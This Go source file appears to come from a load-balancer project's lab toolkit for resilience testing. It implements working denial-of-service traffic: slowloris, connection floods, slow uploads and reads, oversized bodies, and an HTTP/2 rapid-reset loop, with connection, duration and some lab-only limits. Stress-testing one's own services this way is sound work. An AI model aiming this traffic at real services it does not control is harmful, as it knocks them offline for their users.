// Package attack creates traffic that a service must withstand while it serves its users. Its
// clients send too much at the same time, or never finish. The number of connections and the
// duration are limited.
package attack

import (
	"bufio"
	"bytes"
	"context"
	"errors"
	"fmt"
	"io"
	"maps"
	"net"
	"net/http"
	"net/netip"
	"slices"
	"sync"
	"sync/atomic"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"

	"github.com/pharos-lb/pharos/lab/netns"
	"github.com/pharos-lb/pharos/lab/wait"
)

// Kind is the kind of traffic.
type Kind string

// The kinds.
const (
	Burst  Kind = "burst"  // all connect at the same moment and send a request, each half second
	Loris  Kind = "loris"  // each client sends the head of a request byte by byte, and never ends it
	Flood  Kind = "flood"  // each connects and sends nothing, and connects again if closed
	Bodies Kind = "bodies" // each client alternately sends a large body and asks for one

	Uploads Kind = "uploads" // each sends the body of a request byte by byte
	Readers Kind = "readers" // each asks for a large body, and takes it byte by byte
	Resets  Kind = "resets"  // each asks by HTTP/2 without a pause, and takes each request back; in a lab only
	Greedy  Kind = "greedy"  // each asks without a pause: many connections of one client
	Syns    Kind = "syns"    // each begins 10,000 connections a second for which no address answers; in a lab only

	Initials Kind = "initials" // like Syns, with QUIC handshakes; in a lab only
)

// kinds has the function that opens and uses one connection, for each kind of traffic.
var kinds = map[Kind]func(*Attack, context.Context) error{
	Burst: (*Attack).burst, Loris: (*Attack).loris, Flood: (*Attack).flood, Bodies: (*Attack).bodies,
	Uploads: (*Attack).uploads, Readers: (*Attack).readers, Resets: (*Attack).resets, Greedy: (*Attack).greedy, Syns: (*Attack).syns,
	Initials: (*Attack).initials,
}

// Config describes the traffic, and limits it.
type Config struct {
	Kind        Kind
	Target      netip.AddrPort // address of an HTTP listener
	Connections int            // number of connections at the same time, 1 to 10000
	Duration    time.Duration  // above 0, at most an hour
	BodyBytes   int64          // size of each body, for Bodies; 1 to 1 GiB
}

// Validate reports every fault at once.
func (c Config) Validate() error {
	var errs []error
	if kinds[c.Kind] == nil {
		errs = append(errs, fmt.Errorf("kind: %q is not one of %v", c.Kind, slices.Sorted(maps.Keys(kinds))))
	}
	if (c.Kind == Syns || c.Kind == Initials || c.Kind == Resets) && !netns.Inside() {
		errs = append(errs, fmt.Errorf("kind: %s runs only in the network of a lab", c.Kind))
	}
	if !c.Target.IsValid() || c.Target.Port() == 0 {
		errs = append(errs, errors.New("target: it must be an address and a port"))
	}
	if c.Connections < 1 || c.Connections > 10000 {
		errs = append(errs, fmt.Errorf("connections: %d is not between 1 and 10000", c.Connections))
	}
	if c.Duration <= 0 || c.Duration > time.Hour {
		errs = append(errs, fmt.Errorf("duration: %v must be greater than 0 and at most 1h", c.Duration))
	}
	if c.Kind == Bodies && (c.BodyBytes < 1 || c.BodyBytes > 1<<30) {
		errs = append(errs, fmt.Errorf("body: %d bytes is not between 1 byte and 1 GiB", c.BodyBytes))
	}
	return errors.Join(errs...)
}

// Attack is a running or ended attack.
type Attack struct {
	config Config
	tick   time.Duration // time between two actions of a client
	from   net.Addr      // Clients connect from this address. If it is nil, the kernel chooses one.
	met    atomic.Uint64
}

// New checks the configuration, and sends nothing.
func New(c Config) (*Attack, error) {
	if err := c.Validate(); err != nil {
		return nil, fmt.Errorf("attack: %w", err)
	}
	a := &Attack{config: c, tick: 500 * time.Millisecond}
	if c.Kind == Greedy {
		a.from = secondAddress(c.Target)
	}
	return a, nil
}

// Met returns the number of connections that the target has accepted so far or, for Bodies,
// of bodies that have passed.
func (a *Attack) Met() uint64 { return a.met.Load() }

// Run sends the traffic until its time is over or ctx ends. Failed connections are not
// errors.
func (a *Attack) Run(ctx context.Context) {
	ctx, cancel := context.WithTimeout(ctx, a.config.Duration)
	defer cancel()
	run := kinds[a.config.Kind]
	var clients sync.WaitGroup
	for range a.config.Connections {
		clients.Go(func() {
			for ctx.Err() == nil {
				if run(a, ctx) != nil {
					a.wait(ctx) // the connection was refused or closed: do not try again at once
				}
			}
		})
	}
	clients.Wait()
}

// wait waits until the next full tick of the clock, which is the same for all clients.
func (a *Attack) wait(ctx context.Context) {
	_ = wait.Pause(ctx, time.Until(time.Now().Truncate(a.tick).Add(a.tick)))
}

// connected opens a connection and calls do with it. The connection is closed when ctx ends.
func (a *Attack) connected(ctx context.Context, do func(net.Conn) error) error {
	conn, err := (&net.Dialer{Timeout: 5 * time.Second, LocalAddr: a.from}).DialContext(ctx, "tcp", a.config.Target.String())
	if err != nil {
		return err
	}
	defer context.AfterFunc(ctx, func() { _ = conn.Close() })()
	err = do(conn)
	return errors.Join(err, conn.Close())
}

func (a *Attack) request(method, path string, length int64) string {
	return fmt.Sprintf("%s %s HTTP/1.1\r\nHost: %s\r\nContent-Length: %d\r\nConnection: close\r\n\r\n", method, path, a.config.Target, length)
}

func (a *Attack) burst(ctx context.Context) error {
	a.wait(ctx)
	return a.connected(ctx, func(c net.Conn) error {
		a.met.Add(1)
		if _, err := io.WriteString(c, a.request("GET", "/", 0)); err != nil {
			return err
		}
		_, err := io.Copy(io.Discard, c)
		return err
	})
}

func (a *Attack) loris(ctx context.Context) error {
	return a.trickle(ctx, "GET / HTTP/1.1\r\nX-Slow: ")
}

// trickle sends the start of a request, and then one byte for each tick.
func (a *Attack) trickle(ctx context.Context, start string) error {
	return a.connected(ctx, func(c net.Conn) error {
		a.met.Add(1)
		if _, err := io.WriteString(c, start); err != nil {
			return err
		}
		// When ctx has ended, wait returns at once. Without this check, the loop would send
		// data without a pause until the connection is closed.
		for a.wait(ctx); ctx.Err() == nil; a.wait(ctx) {
			if _, err := io.WriteString(c, "a"); err != nil {
				return err
			}
		}
		return ctx.Err()
	})
}

func (a *Attack) flood(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		a.met.Add(1)
		_, err := io.Copy(io.Discard, c)
		return err
	})
}

func (a *Attack) bodies(ctx context.Context) error {
	n := a.config.BodyBytes
	for _, step := range []struct {
		head string
		body int64
	}{{a.request("POST", "/take", n), n}, {a.request("GET", fmt.Sprintf("/bytes?n=%d", n), 0), 0}} {
		if err := a.connected(ctx, func(c net.Conn) error {
			w := bufio.NewWriterSize(c, 64<<10)
			if _, err := w.WriteString(step.head); err != nil {
				return err
			}
			if _, err := io.CopyN(w, zeros{}, step.body); err != nil {
				return err
			}
			if err := w.Flush(); err != nil {
				return err
			}
			_, err := io.Copy(io.Discard, c)
			return err
		}); err != nil {
			return err
		}
		a.met.Add(1)
	}
	return nil
}

type zeros struct{}

func (zeros) Read(p []byte) (int, error) { clear(p); return len(p), nil }

// slowBytes is the size of the bodies of Uploads and Readers, of which hardly a byte moves.
const slowBytes = 64 << 20

// uploads begins to send a body, and goes on by a byte for each tick.
func (a *Attack) uploads(ctx context.Context) error {
	return a.trickle(ctx, a.request("POST", "/take", slowBytes))
}

// readers asks for a large body, and takes a byte of it for each tick.
func (a *Attack) readers(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		if _, err := io.WriteString(c, a.request("GET", "/bytes?n=67108864", 0)); err != nil {
			return err
		}
		for one := make([]byte, 1); ctx.Err() == nil; a.wait(ctx) {
			if _, err := c.Read(one); err != nil {
				return err
			}
			a.met.Add(1)
		}
		return ctx.Err()
	})
}

// greedy sends one request after the other on a connection, without a pause.
func (a *Attack) greedy(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		r := bufio.NewReader(c)
		for {
			if _, err := io.WriteString(c, "GET / HTTP/1.1\r\nHost: "+a.config.Target.String()+"\r\n\r\n"); err != nil {
				return err
			}
			response, err := http.ReadResponse(r, nil)
			if err != nil {
				return err
			}
			if _, err := io.Copy(io.Discard, response.Body); err != nil {
				return err
			}
			a.met.Add(1)
		}
	})
}

// secondAddress returns another address of this machine in the network from which it reaches
// target, or nil if it has none. From there, the greedy client is not taken for the same client as the probes.
func secondAddress(target netip.AddrPort) net.Addr {
	route, err := net.DialUDP("udp", nil, net.UDPAddrFromAddrPort(target)) // sends nothing
	if err != nil {
		return nil
	}
	defer route.Close()
	usual := route.LocalAddr().(*net.UDPAddr).IP
	all, _ := net.InterfaceAddrs()
	for _, a := range all {
		if network, ok := a.(*net.IPNet); ok && network.Contains(usual) && !network.IP.Equal(usual) {
			return &net.TCPAddr{IP: network.IP}
		}
	}
	return nil
}

// resets asks by HTTP/2, and takes each request back at once.
func (a *Attack) resets(ctx context.Context) error {
	return a.connected(ctx, func(c net.Conn) error {
		var head bytes.Buffer
		encoder := hpack.NewEncoder(&head)
		for _, f := range []hpack.HeaderField{
			{Name: ":method", Value: "GET"},
			{Name: ":scheme", Value: "http"},
			{Name: ":path", Value: "/"},
			{Name: ":authority", Value: a.config.Target.String(), Sensitive: true}, // so that each request can have the same bytes
		} {
			if err := encoder.WriteField(f); err != nil {
				return err
			}
		}
		if _, err := io.WriteString(c, http2.ClientPreface); err != nil {
			return err
		}
		w := bufio.NewWriterSize(c, 4<<10)
		frames := http2.NewFramer(w, nil)
		if err := frames.WriteSettings(); err != nil {
			return err
		}
		a.met.Add(1)
		go func() { _, _ = io.Copy(io.Discard, c) }() // ends with the connection
		for id := uint32(1); id < 1<<31; id += 2 {
			if err := frames.WriteHeaders(http2.HeadersFrameParam{StreamID: id, BlockFragment: head.Bytes(), EndStream: true, EndHeaders: true}); err != nil {
				return err
			}
			if err := frames.WriteRSTStream(id, http2.ErrCodeCancel); err != nil {
				return err
			}
		}
		return nil
	})
}
